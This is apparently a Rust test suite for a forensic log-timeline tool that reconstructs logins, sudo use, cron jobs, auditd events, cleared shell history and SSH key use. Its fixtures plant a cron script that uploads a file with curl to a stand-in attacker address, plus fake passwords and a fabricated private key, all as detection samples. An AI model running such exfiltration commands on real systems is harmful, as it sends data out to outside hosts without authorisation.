use std::io::Write as _;
use std::os::unix::fs::MetadataExt;

use catalogue::table::timeline::Record;
use host::table::{Query, timeline};

use crate::system::{System, ask, cells};

const KEY: &str = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA";

fn query(system: &System, kinds: &[&str]) -> Query<'static> {
    let mut query = system.query();
    query
        .equals
        .insert("kind".into(), kinds.iter().map(|kind| (*kind).into()).collect());
    query
}

#[track_caller]
fn rows(query: &Query<'_>) -> Vec<Record> {
    let (rows, gaps) = ask(timeline::read, query);
    assert_eq!(gaps, [""; 0]);
    rows
}

fn line(second: u32, rest: &str) -> String {
    format!("2020-01-01T00:00:{second:02}+00:00 web {rest}\n")
}

#[test]
fn timeline_joins_a_login_across_rotated_logs_and_says_how_far_they_reach() {
    let system = System::new();
    let mut packed = flate2::write::GzEncoder::new(Vec::new(), flate2::Compression::fast());
    let older = line(
        1,
        "sshd[7]: Accepted publickey for ann from 10.0.0.5 port 9 ssh2: ED25519 SHA256:a",
    ) + &line(1, "systemd-logind[1]: New session 4 of user ann.");
    packed.write_all(older.as_bytes()).unwrap();
    system.write("/var/log/auth.log.2.gz", packed.finish().unwrap());
    let sudo = line(
        5,
        "sudo:   ann : TTY=pts/0 ; PWD=/ ; USER=root ; COMMAND=/usr/bin/mysql -phunter2",
    );
    system.write(
        "/var/log/auth.log",
        sudo.clone() + &line(9, "sshd[7]: pam_unix(sshd:session): session closed for user ann"),
    );
    system.write("/var/log/syslog", sudo);
    let rows = rows(&query(&system, &["login", "sudo", "source"]));
    let expected = [
        "source|||auth log|",
        "login|ann|4|publickey|1577836809000",
        "sudo|ann||/usr/bin/mysql -p[secret]|",
        "source|||syslog|",
    ];
    assert_eq!(cells(&rows, "kind user session text ended_ms"), expected);
}

#[test]
fn timeline_takes_the_rest_of_a_long_line_for_no_line() {
    let system = System::new();
    let request =
        |path: &str| format!("203.0.113.5 - - [01/Jan/2020:00:00:01 +0000] \"GET {path} HTTP/1.1\" 200 0 ");
    let start = request("/a");
    let padding = "x".repeat((16 << 10) - start.len());
    system.write(
        "/var/log/nginx/access.log",
        [start, padding, request("/forged")].concat(),
    );
    assert_eq!(cells(&rows(&query(&system, &["request"])), "text"), ["GET /a"]);
}

#[test]
fn timeline_keeps_the_first_and_the_latest_of_repeated_rows() {
    let system = System::new();
    system.write(
        "/var/log/cron",
        String::from_iter((1..=9).map(|second| line(second, "CROND[1]: (root) CMD (df)"))),
    );
    let query = Query {
        repeats_max: Some(3),
        changed_before_ms: Some(1_577_836_809_000),
        ..query(&system, &["job"])
    };
    assert_eq!(cells(&rows(&query), "line count"), ["1|5", "7|", "8|"]);
}

#[test]
fn timeline_finds_a_job_by_the_address_in_its_script() {
    let system = System::new();
    system.write(
        "/opt/copy",
        "#!/bin/sh\n# was 192.0.2.1\ncurl -T /a http://203.0.113.5/\n",
    );
    system.write(
        "/var/log/cron",
        line(1, "CROND[1]: (root) CMD (cd / && sh /opt/copy)"),
    );
    assert_eq!(
        rows(&query(&system, &["job"]))[0].mentions,
        Some(vec!["203.0.113.5".to_owned()])
    );
}

#[test]
fn timeline_has_the_commands_and_connections_of_auditd_with_their_session() {
    let system = System::new();
    let call = |serial: u8, call: u8, rest: &str| {
        let stamp = format!("msg=audit(1577836801.000:{serial}):");
        format!(
            "type=SYSCALL {stamp} arch=c000003e syscall={call} success=yes ppid=1 pid=2 euid=4001 ses=4 exe=\"/tmp/a\"\n\
             type={} {stamp} {rest}\ntype=PROCTITLE {stamp} proctitle=61\n",
            if call == 59 { "EXECVE" } else { "SOCKADDR" }
        )
    };
    let log = call(1, 59, "argc=2 a0=\"/tmp/a\" a1=\"b\"") + &call(2, 42, "saddr=02000050CB007105");
    system.write("/var/log/audit/audit.log", log);
    assert_eq!(
        cells(
            &rows(&query(&system, &["command", "connection"])),
            "kind user session text remote_address"
        ),
        ["command|ann|4|/tmp/a b|", "connection|ann|4|/tmp/a|203.0.113.5"]
    );
}

#[test]
fn timeline_finds_rows_by_what_they_mention_and_notices_an_emptied_history() {
    let system = System::new();
    system.write(
        "/home/ann/.bash_history",
        "ls\necho hunter2 | sudo -S ssh root@db-1\n",
    );
    system.write("/root/.bash_history", "");
    assert_eq!(
        cells(&rows(&query(&system, &["log_cleared"])), "user path"),
        ["root|/root/.bash_history"]
    );
    let mut query = query(&system, &["history"]);
    query.equals.insert("mentions".into(), vec!["db-1".into()]);
    assert_eq!(
        cells(&rows(&query), "untimed text"),
        ["true|echo [secret] | sudo -S ssh root@db-1"]
    );
}

#[test]
fn timeline_names_a_private_key_by_its_fingerprint_and_leaves_its_time_of_access() {
    use base64::Engine as _;
    let (system, base64) = (System::new(), base64::engine::general_purpose::STANDARD);
    let public = base64.decode(KEY.split(' ').nth(1).unwrap()).unwrap();
    let key = [
        b"openssh-key-v1\0",
        &[0; 12][..],
        &[0, 0, 0, 1, 0, 0, 0, 51],
        &public,
        b"private",
    ]
    .concat();
    let marks = ["BEGIN", "END"].map(|word| format!("-----{word} OPENSSH PRIVATE KEY-----\n"));
    system.write(
        "/srv/ci/deploy_key",
        marks.join(&format!("{}\n", base64.encode(key))),
    );
    system.write("/home/ann/.ssh/authorized_keys", KEY);
    let accessed = || {
        std::fs::metadata(system.at("/srv/ci/deploy_key"))
            .map(|file| (file.atime(), file.atime_nsec()))
            .unwrap()
    };
    let before = accessed();
    let (rows, _) = ask(
        timeline::read,
        &query(&system, &["authorized_key", "secret_file"]),
    );
    assert_eq!(rows.len(), 2);
    assert!(rows[0].fingerprint.is_some() && rows[0].fingerprint == rows[1].fingerprint);
    assert_eq!(accessed(), before);
}
